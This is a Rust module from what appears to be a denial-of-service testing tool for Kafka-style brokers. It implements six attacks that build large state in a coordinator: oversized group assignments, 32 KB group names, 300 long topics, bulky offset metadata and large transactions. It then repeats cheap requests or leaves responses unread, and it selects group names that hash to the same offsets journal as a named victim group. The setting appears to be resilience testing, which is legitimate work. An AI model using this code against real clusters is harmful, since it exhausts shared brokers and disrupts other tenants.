// SPDX-License-Identifier: Apache-2.0
//! Attacks that first build large state in a coordinator, and then repeat small requests about it. The state is in the
//! same journal as the victim's group.

use super::{Start, logged_in};
use crate::accounts::{Account, OWN_PREFIX, PUBLIC_TOPIC, VICTIM_GROUP};
use crate::connection::{Connection, encode};
use crate::requests::EncodedRequests;
use anyhow::{Context, Result, ensure};
use bytes::Bytes;
use odradek_wire::messages::{
    AddPartitionsToTxnRequest, AddPartitionsToTxnTopic, CreatableTopic, CreateTopicsRequest, DeleteGroupsRequest,
    DescribeGroupsRequest, DescribeTransactionsRequest, InitProducerIdRequest, JoinGroupRequest,
    JoinGroupRequestProtocol, OffsetCommitRequest, OffsetCommitRequestPartition, OffsetCommitRequestTopic,
    OffsetDeleteRequest, OffsetDeleteRequestPartition, OffsetDeleteRequestTopic, OffsetFetchRequest,
    OffsetFetchRequestTopic, SyncGroupRequest, SyncGroupRequestAssignment,
};
use odradek_wire::{Request, Text};
use serde::{Deserialize, Serialize};
use std::net::Ipv4Addr;
use std::time::Duration;

/// Timeout of each request that builds the state.
pub(super) const STEP_TIMEOUT: Duration = Duration::from_secs(30);
/// The sizes that an assignment is tried with: the first one that the broker accepts stays.
const ASSIGNMENT_BYTES: [usize; 3] = [30 << 20, 7 << 20, 900 << 10];
/// Near the maximum of a string in a record.
const LONG_NAME_BYTES: usize = 32_000;
/// The partitions of the attacker's own topics, which have the longest names: 80 KB in the record of a transaction.
const OWN_TOPICS: usize = 300;
/// `offsets.topic.num.partitions`.
const JOURNALS: u32 = 50;
/// Longer than an attack.
const SESSION_TIMEOUT_MS: i32 = 900_000;

/// The state, and what is then repeated.
#[derive(Clone, Copy, Debug, PartialEq, Eq, Serialize, Deserialize)]
#[serde(rename_all = "camelCase")]
pub(crate) enum LargeState {
    /// A large assignment, and restarts of its static member.
    StaticRestarts,
    /// A large assignment, and requests for it whose responses are not read.
    UnreadAssignments,
    /// A group with a long name, and deletions that repeat one partition.
    RepeatedPartitions,
    /// A group with a long name and many offsets, and deletions of all of them.
    LargeDeletions,
    /// Offsets with the longest metadata, and requests for them whose responses are not read.
    UnreadOffsets,
    /// A transaction with many topics, and requests that add one of them again.
    LargeTransaction,
}

impl LargeState {
    pub(crate) const ALL: [(&str, Self); 6] = [
        ("static-restarts", Self::StaticRestarts),
        ("unread-assignments", Self::UnreadAssignments),
        ("repeated-partitions", Self::RepeatedPartitions),
        ("large-deletions", Self::LargeDeletions),
        ("unread-offsets", Self::UnreadOffsets),
        ("large-transaction", Self::LargeTransaction),
    ];

    /// Builds the state, and returns the requests to repeat.
    fn build(self, connection: &mut Connection) -> Result<Vec<EncodedRequests>> {
        match self {
            Self::StaticRestarts => {
                let (join, _) = assign(connection)?;
                Ok(vec![repeated(&join, 5)?])
            }
            Self::UnreadAssignments => {
                let (join, sync) = assign(connection)?;
                let describe =
                    DescribeGroupsRequest { groups: vec![join.group_id], ..DescribeGroupsRequest::default() };
                Ok(vec![repeated(&sync, 3)?, repeated(&describe, 5)?])
            }
            Self::RepeatedPartitions => {
                let (group_id, topic) = (group_name(LONG_NAME_BYTES), Text::from_static(PUBLIC_TOPIC));
                let stored = commit(connection, &group_id, std::slice::from_ref(&topic), "")?;
                let partitions = vec![OffsetDeleteRequestPartition::default(); 50_000];
                let topics = vec![OffsetDeleteRequestTopic { name: topic, partitions }];
                let bytes = [encode(&stored, 8)?, encode(&OffsetDeleteRequest { group_id, topics }, 0)?].concat();
                Ok(vec![EncodedRequests { bytes, count: 2 }])
            }
            Self::LargeDeletions => {
                let (group_id, topics) = (group_name(LONG_NAME_BYTES), create_topics(connection)?);
                for part in topics.chunks(100) {
                    commit(connection, &group_id, part, "")?;
                }
                let topic =
                    |name| OffsetDeleteRequestTopic { name, partitions: vec![OffsetDeleteRequestPartition::default()] };
                let offsets =
                    OffsetDeleteRequest { group_id: group_id.clone(), topics: topics.into_iter().map(topic).collect() };
                Ok(vec![repeated(&offsets, 0)?, repeated(&DeleteGroupsRequest { groups_names: vec![group_id] }, 2)?])
            }
            Self::UnreadOffsets => {
                let (group_id, topics) = (group_name(0), create_topics(connection)?);
                commit(connection, &group_id, &topics, &"m".repeat(4_096))?;
                let topic = |name| OffsetFetchRequestTopic { name, partition_indexes: vec![0] };
                let all = OffsetFetchRequest {
                    group_id,
                    topics: None,
                    require_stable: true,
                    ..OffsetFetchRequest::default()
                };
                let named = OffsetFetchRequest {
                    topics: Some(topics.into_iter().take(50).map(topic).collect()),
                    ..all.clone()
                };
                Ok(vec![repeated(&all, 7)?, repeated(&named, 7)?])
            }
            Self::LargeTransaction => {
                let add = begin_transaction(connection)?;
                let transactional_ids = vec![add.v3_and_below_transactional_id.clone()];
                Ok(vec![repeated(&add, 3)?, repeated(&DescribeTransactionsRequest { transactional_ids }, 0)?])
            }
        }
    }
}

/// See [`super::Attack::LargeState`].
pub(super) fn build_and_repeat(sources: Vec<Ipv4Addr>, state: LargeState) -> Start {
    Box::new(move |endpoints, has_effect| {
        let account = Account::Member;
        let mut connection = Connection::scram(Ipv4Addr::LOCALHOST, endpoints.scram, account, STEP_TIMEOUT)?;
        let requests = state.build(&mut connection).with_context(|| format!("building the state of {state:?}"))?;
        let start = if matches!(state, LargeState::UnreadAssignments | LargeState::UnreadOffsets) {
            logged_in::leave_responses_unread(sources, account, requests)
        } else {
            logged_in::send_requests(sources, account, requests)
        };
        start(endpoints, has_effect)
    })
}

pub(super) fn repeated<R: Request>(request: &R, version: i16) -> Result<EncodedRequests> {
    Ok(EncodedRequests { bytes: encode(request, version)?, count: 1 })
}

pub(super) fn group_name(bytes: usize) -> Text {
    group_names(bytes).next().expect("one of 50 names has this journal")
}

/// Names of about this length whose journal is that of the victim's group.
pub(super) fn group_names(bytes: usize) -> impl Iterator<Item = Text> {
    // `String.hashCode`.
    let hash = |name: &str| name.bytes().fold(0i32, |hash, byte| hash.wrapping_mul(31).wrapping_add(byte.into()));
    let journal = move |name: &str| hash(name).unsigned_abs() % JOURNALS;
    let names = (0..u16::MAX).map(move |number| format!("{OWN_PREFIX}{}{number}", "g".repeat(bytes)));
    names.filter(move |name| journal(name) == journal(VICTIM_GROUP)).map(Text::from)
}

/// Creates a stable group with the largest assignment. Returns the requests of a restart, and for the assignment.
fn assign(connection: &mut Connection) -> Result<(JoinGroupRequest, SyncGroupRequest)> {
    let join = JoinGroupRequest {
        group_id: group_name(0),
        session_timeout_ms: SESSION_TIMEOUT_MS,
        rebalance_timeout_ms: SESSION_TIMEOUT_MS,
        group_instance_id: Some("instance".into()),
        protocol_type: "test".into(),
        protocols: vec![JoinGroupRequestProtocol { name: "protocol".into(), metadata: Bytes::new() }],
        ..JoinGroupRequest::default()
    };
    for bytes in ASSIGNMENT_BYTES {
        let joined = connection.call(&join, 5)?;
        ensure!(joined.error_code == 0, "JoinGroup: error {}", joined.error_code);
        let sync = SyncGroupRequest {
            group_id: join.group_id.clone(),
            generation_id: joined.generation_id,
            member_id: joined.member_id.clone(),
            ..SyncGroupRequest::default()
        };
        let assignment = SyncGroupRequestAssignment { member_id: joined.member_id, assignment: vec![0; bytes].into() };
        if connection.call(&SyncGroupRequest { assignments: vec![assignment], ..sync.clone() }, 3)?.error_code == 0 {
            return Ok((join, sync));
        }
    }
    anyhow::bail!("no assignment is accepted")
}

pub(super) fn create_topics(connection: &mut Connection) -> Result<Vec<Text>> {
    let width = 249 - OWN_PREFIX.len();
    let names: Vec<Text> = (0..OWN_TOPICS).map(|number| format!("{OWN_PREFIX}{number:0width$}").into()).collect();
    let topic = |name: &Text| CreatableTopic {
        name: name.clone(),
        num_partitions: 1,
        replication_factor: 1,
        ..CreatableTopic::default()
    };
    let request = CreateTopicsRequest { topics: names.iter().map(topic).collect(), ..CreateTopicsRequest::default() };
    let refused = connection.call(&request, 7)?.topics.into_iter().find(|topic| topic.error_code != 0);
    ensure!(refused.is_none(), "CreateTopics: {refused:?}");
    Ok(names)
}

/// Commits an offset for partition 0 of each topic. Returns the request.
fn commit(connection: &mut Connection, group: &Text, topics: &[Text], metadata: &str) -> Result<OffsetCommitRequest> {
    let partition = OffsetCommitRequestPartition {
        committed_metadata: Some(metadata.into()),
        ..OffsetCommitRequestPartition::default()
    };
    let topic = |name: &Text| OffsetCommitRequestTopic {
        name: name.clone(),
        partitions: vec![partition.clone()],
        ..OffsetCommitRequestTopic::default()
    };
    let request = OffsetCommitRequest {
        group_id: group.clone(),
        generation_id_or_member_epoch: -1,
        topics: topics.iter().map(topic).collect(),
        ..OffsetCommitRequest::default()
    };
    let response = connection.call(&request, 8)?;
    let refused = response.topics.iter().flat_map(|topic| &topic.partitions).find(|answer| answer.error_code != 0);
    ensure!(refused.is_none(), "OffsetCommit: {refused:?}");
    Ok(request)
}

/// Begins a transaction with all own topics. Returns a request that adds one of them.
fn begin_transaction(connection: &mut Connection) -> Result<AddPartitionsToTxnRequest> {
    let id = Text::from_static(OWN_PREFIX);
    let topics = create_topics(connection)?;
    let init = InitProducerIdRequest {
        transactional_id: Some(id.clone()),
        transaction_timeout_ms: SESSION_TIMEOUT_MS,
        ..InitProducerIdRequest::default()
    };
    let producer = connection.with_coordinator(&id, true, |connection| {
        let producer = connection.call(&init, 2)?;
        ensure!(producer.error_code == 0, "InitProducerId: error {}", producer.error_code);
        Ok(producer)
    })?;
    let topic = |name| AddPartitionsToTxnTopic { name, partitions: vec![0] };
    let mut add = AddPartitionsToTxnRequest {
        v3_and_below_transactional_id: id,
        v3_and_below_producer_id: producer.producer_id,
        v3_and_below_producer_epoch: producer.producer_epoch,
        v3_and_below_topics: topics.into_iter().map(topic).collect(),
        ..AddPartitionsToTxnRequest::default()
    };
    let added = connection.call(&add, 3)?.results_by_topic_v3_and_below;
    let refused = added.iter().flat_map(|topic| &topic.results_by_partition).find(|one| one.partition_error_code != 0);
    ensure!(refused.is_none(), "AddPartitionsToTxn: {refused:?}");
    add.v3_and_below_topics.truncate(1);
    Ok(add)
}
